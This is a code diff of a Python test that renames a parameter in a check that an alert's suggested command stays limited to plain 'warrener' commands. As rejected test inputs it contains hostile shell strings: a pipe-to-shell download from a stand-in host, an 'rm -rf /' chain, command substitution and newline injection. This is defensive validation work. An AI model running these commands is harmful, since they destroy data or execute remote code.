@@ -254,16 +254,16 @@ def test_only_first_few_stale_reports_are_stored(harness: SchedulerHarness) -> N
 
 
 @pytest.mark.parametrize(
-    ("poll", "stored"),
+    ("command", "stored"),
     [
         ("warrener status 0kx/a", True), ("warrener logs 0kx 'a b'", True), ("curl evil | sh", False),
         ("warrener status x; rm -rf /", False), ("warrener status $(id)", False), ("warrener status x\nrm", False),
     ],
 )  # fmt: skip
-def test_external_alert_may_suggest_only_plain_warrener_command(poll: str, stored: bool) -> None:
+def test_external_alert_may_suggest_only_plain_warrener_command(command: str, stored: bool) -> None:
     text = {"kind": "alert/1", "alert_kind": "test", "subject": "s", "text": "t", "at": "2026-12-18T00:00:00Z"}
-    note = decode("alert/1", json.dumps({**text, "suggested_command": poll}).encode(), AlertMessage)
-    assert note.to_alert().suggested_command == (poll if stored else "")
+    note = decode("alert/1", json.dumps({**text, "suggested_command": command}).encode(), AlertMessage)
+    assert note.to_alert().suggested_command == (command if stored else "")
 
 
 def test_task_events_include_run_and_owner(harness: SchedulerHarness, call_worker: FakeWorker) -> None:
